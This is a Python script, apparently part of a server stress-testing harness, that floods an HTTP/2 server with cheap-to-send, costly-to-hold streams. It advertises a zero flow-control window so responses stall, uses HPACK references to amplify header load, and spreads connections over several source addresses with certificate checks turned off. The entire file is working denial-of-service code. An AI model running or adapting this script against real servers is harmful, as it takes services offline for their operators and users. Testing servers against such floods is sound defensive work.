"""Opens HTTP/2 streams that are cheap to send and expensive to keep, and never opens a window for the responses.

Reports once the server has processed all frames, then waits for a line of input.
"""

import socket
import ssl
import struct
import sys

from client import ARGS, report

HEADERS, SETTINGS, PING, GOAWAY = 1, 4, 6, 7
END_STREAM, END_HEADERS = 1, 4


def frame(kind, flags, stream, payload=b""):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


def literal(name, value, prefix=b"\0"):
    return prefix + bytes([len(name)]) + name.encode() + bytes([len(value)]) + value.encode()


def references(count):
    """Adds the field `a` to the HPACK table and repeats it with one byte each."""
    return literal("a", "", b"\x40") + b"\xbe" * count if count else b""


def flood(source):
    sock = socket.create_connection((ARGS["host"], ARGS["port"]), 60, (source, 0))
    context = ssl._create_unverified_context()
    context.set_alpn_protocols(["h2"])
    sock = context.wrap_socket(sock)
    fields = {":method": ARGS["method"], ":scheme": "https", ":authority": "h", ":path": ARGS["path"]}
    fields.update(ARGS.get("headers", {}))
    head = b"".join(literal(*field) for field in fields.items()) + references(ARGS.get("references", 0))
    # SETTINGS_INITIAL_WINDOW_SIZE is 0.
    data = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0, struct.pack(">HI", 4, 0))
    for stream in range(1, 2 * ARGS["streams"], 2):
        data += frame(HEADERS, END_HEADERS | (END_STREAM if ARGS["method"] == "GET" else 0), stream, head)
        if ARGS.get("trailers"):
            data += frame(HEADERS, END_HEADERS | END_STREAM, stream, references(ARGS["trailers"]))
    sock.sendall(data + frame(PING, 0, 0, bytes(8)))
    return sock


def wait_for_ping_reply(sock):
    reader = sock.makefile("rb")
    while len(head := reader.read(9)) == 9 and head[3] not in (PING, GOAWAY):
        reader.read(int.from_bytes(head[:3], "big"))


sockets = [flood(source) for source in ARGS["sources"]]
for sock in sockets:
    wait_for_ping_reply(sock)
report(flooded=len(sockets))
sys.stdin.readline()
